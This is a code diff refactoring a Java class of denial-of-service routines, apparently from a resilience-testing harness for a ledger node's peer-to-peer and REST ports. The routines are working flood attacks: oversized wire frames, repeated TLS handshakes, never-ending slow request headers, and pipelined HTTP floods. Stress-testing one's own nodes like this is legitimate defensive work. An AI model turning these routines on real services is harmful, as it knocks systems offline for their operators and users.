@@ -5,18 +5,19 @@ import java.io.IOException;
 import java.io.InputStream;
 import java.io.InputStreamReader;
 import java.io.OutputStream;
+import java.net.InetSocketAddress;
 import java.net.Socket;
 import java.nio.ByteBuffer;
 import java.nio.charset.StandardCharsets;
 import java.util.Arrays;
 import java.util.List;
+import java.util.Optional;
 import java.util.concurrent.atomic.AtomicInteger;
-import java.util.function.ToIntFunction;
+import java.util.function.Function;
 import javax.net.ssl.SSLEngine;
 import javax.net.ssl.SSLException;
 import org.alphadelta.crypto.KeyPair;
 import org.alphadelta.crypto.NodeTls;
-import org.alphadelta.harness.LiveMember;
 import org.alphadelta.harness.WireClient;
 import org.alphadelta.ledger.SignedTransaction;
 import org.alphadelta.wire.FrameKind;
@@ -53,7 +54,7 @@ final class FloodConnections {
       FrameKind kind = kinds[Math.floorMod(cursor.getAndIncrement(), kinds.length)];
       try (WireClient connection = session.handshake()) {
         Thread reader = session.listen(connection, FrameKind.PONG, 0);
-        connection.write(head(kind));
+        connection.write(head(kind, kind.cap()));
         byte[] piece = new byte[PIECE];
         try {
           for (int left = kind.cap() - 3; left > 0 && session.isActive(); left -= PIECE) {
@@ -71,13 +72,10 @@ final class FloodConnections {
     };
   }
 
-  /**
-   * Returns the start of a frame: the maximum length for this kind, followed by the kind's protobuf
-   * tag.
-   */
-  private static byte[] head(FrameKind kind) {
+  /** Returns the start of a frame: a length in bytes, followed by the kind's protobuf tag. */
+  static byte[] head(FrameKind kind, int length) {
     int tag = kind.number() << 3 | 2;
-    ByteBuffer head = ByteBuffer.allocate(6).putInt(kind.cap());
+    ByteBuffer head = ByteBuffer.allocate(6).putInt(length);
     return tag < 0x80
         ? Arrays.copyOf(head.put((byte) tag).array(), 5)
         : head.put((byte) (tag | 0x80)).put((byte) (tag >> 7)).array();
@@ -118,7 +116,7 @@ final class FloodConnections {
   static FloodAttack handshakes(KeyPair key) {
     byte[] hello = clientHello(key);
     return session -> {
-      try (Socket socket = session.connect(session.victim().p2pPort())) {
+      try (Socket socket = session.connect(session.victim().p2p())) {
         socket.setSoTimeout(RESPONSE_MILLIS);
         socket.getOutputStream().write(hello);
         if (socket.getInputStream().read() >= 0) {
@@ -128,7 +126,7 @@ final class FloodConnections {
     };
   }
 
-  private static byte[] clientHello(KeyPair key) {
+  static byte[] clientHello(KeyPair key) {
     SSLEngine engine = NodeTls.of(key).clientEngine();
     ByteBuffer out = ByteBuffer.allocate(engine.getSession().getPacketBufferSize());
     try {
@@ -178,9 +176,9 @@ final class FloodConnections {
    * the response proves that the node has accepted the connection. The attacker then sends a
    * request header that never ends.
    */
-  static FloodAttack slowRequests(ToIntFunction<LiveMember> port) {
+  static FloodAttack slowRequests(Function<Victim, Optional<InetSocketAddress>> port) {
     return session -> {
-      try (Socket socket = session.connect(port.applyAsInt(session.victim()))) {
+      try (Socket socket = session.connect(port.apply(session.victim()).orElseThrow())) {
         socket.setSoTimeout(RESPONSE_MILLIS);
         OutputStream out = socket.getOutputStream();
         InputStream in = socket.getInputStream();
@@ -206,7 +204,7 @@ final class FloodConnections {
     AtomicInteger cursor = new AtomicInteger();
     return session -> {
       String get = "GET " + ROUTES.get(Math.floorMod(cursor.getAndIncrement(), ROUTES.size()));
-      try (Socket socket = session.connect(session.victim().restPort())) {
+      try (Socket socket = session.connect(session.victim().rest().orElseThrow())) {
         String kept = get + " HTTP/1.1\r\nHost: node\r\n\r\n";
         socket.getOutputStream().write(ascii(kept.repeat(PIPELINED) + get + " HTTP/1.0\r\n\r\n"));
         BufferedReader in =
@@ -231,7 +229,7 @@ final class FloodConnections {
                 + body.length
                 + "\r\n\r\n");
     return session -> {
-      try (Socket socket = session.connect(session.victim().restPort())) {
+      try (Socket socket = session.connect(session.victim().rest().orElseThrow())) {
         socket.setSoTimeout(RESPONSE_MILLIS);
         socket.getOutputStream().write(head);
         socket.getOutputStream().write(body);
